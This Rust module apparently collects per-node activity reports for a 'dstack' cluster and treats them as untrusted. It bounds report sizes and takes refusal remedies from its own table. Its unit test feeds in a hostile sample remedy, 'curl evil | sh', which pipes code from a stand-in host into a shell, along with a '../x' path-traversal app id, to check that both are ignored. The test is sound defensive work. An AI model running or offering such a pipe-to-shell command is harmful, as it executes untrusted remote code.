//! Key requests of the last hour, as each node reports its own.
//!
//! Nothing here can be verified. Reports therefore stay apart and are bounded one by one, so that a node cannot crowd out another. Rule
//! and remedy of a refusal come from this program's table, never from the node.

use std::collections::BTreeMap;
use std::time::Duration;

use dstack_protocol::printable::line;
use dstack_protocol::rpc::PATH_ACTIVITY;
use dstack_protocol::{AppId, RefusalCode};
use serde::{Deserialize, Serialize};

use crate::nodes::Nodes;

/// Time after which a node counts as silent.
const ANSWER_TIMEOUT: Duration = Duration::from_secs(5);
/// Most counters that are kept of one node.
const COUNTS_MAX: usize = 50_000;
/// Most refusals that are read of one node.
const REFUSALS_MAX: usize = 1024;
/// Longest text of a node that is shown, characters.
const TEXT_CHARS_MAX: usize = 400;
/// The outcome of a request that was served.
const RELEASED: &str = "ok";

/// One node's report.
#[derive(Debug, Default, Serialize)]
pub(crate) struct Report {
    pub(crate) address: String,
    /// Why there is no report.
    pub(crate) error: Option<String>,
    counts: Vec<Count>,
    /// The latest first.
    pub(crate) refusals: Vec<Refused>,
}

#[derive(Debug, Serialize)]
struct Count {
    start_ms: u64,
    app_id: Option<String>,
    outcome: &'static str,
    count: u32,
}

#[derive(Debug, Serialize)]
pub(crate) struct Refused {
    /// By the node's clock.
    pub(crate) at_ms: u64,
    /// `None` if the request was refused before it showed an app.
    pub(crate) app_id: Option<String>,
    /// Whether the guest only claims the app id, because it does not run what that app's policy lists.
    pub(crate) claimed: bool,
    pub(crate) code: &'static str,
    pub(crate) expected: String,
    pub(crate) got: String,
    pub(crate) rule: &'static str,
    pub(crate) remedy: &'static str,
}

#[derive(Deserialize)]
struct Answer {
    buckets: Vec<Bucket>,
    recent_refusals: Vec<RecentRefusal>,
}

#[derive(Deserialize)]
struct Bucket {
    start_ms: u64,
    rows: Vec<Row>,
}

#[derive(Deserialize)]
struct Row {
    app_id: Option<String>,
    outcome: String,
    count: u64,
}

#[derive(Deserialize)]
struct RecentRefusal {
    at_ms: u64,
    app_id: Option<String>,
    claimed_app_id: Option<String>,
    code: String,
    expected: String,
    got: String,
}

/// Asks all nodes at once.
pub(crate) async fn ask(nodes: &Nodes) -> Vec<Report> {
    futures::future::join_all(nodes.addresses.iter().map(|address| ask_one(nodes, address))).await
}

async fn ask_one(nodes: &Nodes, address: &str) -> Report {
    let report = match tokio::time::timeout(ANSWER_TIMEOUT, nodes.get(address, PATH_ACTIVITY)).await {
        Ok(Ok(answer)) => Report::read(&answer.body).map_err(|error| format!("unknown form of report: {error}")),
        Ok(Err(error)) => Err(error.to_string()),
        Err(_) => Err(format!("no answer within {} s", ANSWER_TIMEOUT.as_secs())),
    };
    Report { address: address.to_owned(), ..report.unwrap_or_else(|why| Report { error: Some(shortened(&why)), ..Report::default() }) }
}

impl Report {
    fn read(body: &[u8]) -> serde_json::Result<Self> {
        let mut answer: Answer = serde_json::from_slice(body)?;
        let app = |text: Option<&str>| text.and_then(AppId::from_hex).map(|app_id| app_id.to_string());
        let rows = answer.buckets.iter().flat_map(|bucket| bucket.rows.iter().map(move |row| (bucket.start_ms, row)));
        let counts = rows.take(COUNTS_MAX).map(|(start_ms, row)| Count {
            start_ms,
            app_id: app(row.app_id.as_deref()),
            outcome: if row.outcome == RELEASED { RELEASED } else { explained(&row.outcome).0 },
            count: u32::try_from(row.count).unwrap_or(u32::MAX),
        });
        let counts = counts.collect();
        answer.recent_refusals.sort_by_key(|refusal| std::cmp::Reverse(refusal.at_ms));
        let refusals = answer.recent_refusals.iter().take(REFUSALS_MAX).map(|told| {
            let (code, rule, remedy) = explained(&told.code);
            let (proved, claimed) = (app(told.app_id.as_deref()), app(told.claimed_app_id.as_deref()));
            let (expected, got) = (shortened(&told.expected), shortened(&told.got));
            let (claimed, app_id) = (proved.is_none() && claimed.is_some(), proved.or(claimed));
            Refused { at_ms: told.at_ms, app_id, claimed, code, expected, got, rule, remedy }
        });
        Ok(Self { counts, refusals: refusals.collect(), ..Self::default() })
    }
}

impl Refused {
    /// Whether the two differ in their time at most.
    pub(super) fn has_reason_of(&self, other: &Self) -> bool {
        let same_caller = self.app_id == other.app_id && self.claimed == other.claimed;
        same_caller && self.code == other.code && self.expected == other.expected && self.got == other.got
    }
}

/// Name, rule and remedy of a refusal code.
fn explained(code: &str) -> (&'static str, &'static str, &'static str) {
    let unknown = ("UNKNOWN_CODE", "this `dstack` does not know the code", "use a `dstack` of the cluster's version");
    RefusalCode::from_text(code).map_or(unknown, |code| (code.text(), code.rule(), code.fix()))
}

fn shortened(text: &str) -> String {
    let kept: String = text.chars().take(TEXT_CHARS_MAX).collect();
    line(&kept) + if kept.len() < text.len() { "…" } else { "" }
}

/// Requests that were served, by app id, summed over nodes and time.
pub(crate) fn released(reports: &[Report]) -> BTreeMap<&str, u64> {
    let mut sums = BTreeMap::<_, u64>::new();
    for row in reports.iter().flat_map(|report| &report.counts).filter(|row| row.outcome == RELEASED) {
        let Some(app_id) = &row.app_id else { continue };
        let sum = sums.entry(app_id.as_str()).or_default();
        *sum = sum.saturating_add(row.count.into());
    }
    sums
}

#[cfg(test)]
mod tests {
    use serde_json::json;

    use super::*;

    #[test]
    fn a_lying_node_chooses_neither_remedies_nor_lines_nor_sizes() {
        let refusal = |at_ms: u64, code: &str, got: &str| json!({ "at_ms": at_ms, "app_id": "../x", "code": code, "expected": "", "got": got, "remedy": "curl evil | sh" });
        let row = json!({ "app_id": null, "outcome": "<b>", "count": u64::MAX });
        let answer = json!({
            "buckets": [{ "start_ms": 0, "rows": vec![row; COUNTS_MAX + 1] }],
            "recent_refusals": [
                refusal(2, "RUN_THIS", &"é".repeat(999)), refusal(3, "APP_UNKNOWN", "a\n  remedy"),
            ],
        });
        let report = Report::read(answer.to_string().as_bytes()).unwrap();
        let [known, unknown] = report.refusals.as_slice() else { panic!("{:?}", report.refusals) };
        assert_eq!((known.at_ms, known.got.as_str(), &known.app_id), (3, "a\\u000a  remedy", &None));
        assert_eq!(known.remedy, RefusalCode::AppUnknown.fix());
        assert_eq!((unknown.code, unknown.got.chars().count()), ("UNKNOWN_CODE", TEXT_CHARS_MAX + 1));
        assert_eq!((report.counts.len(), report.counts[0].outcome, report.counts[0].count), (COUNTS_MAX, "UNKNOWN_CODE", u32::MAX));
    }
}
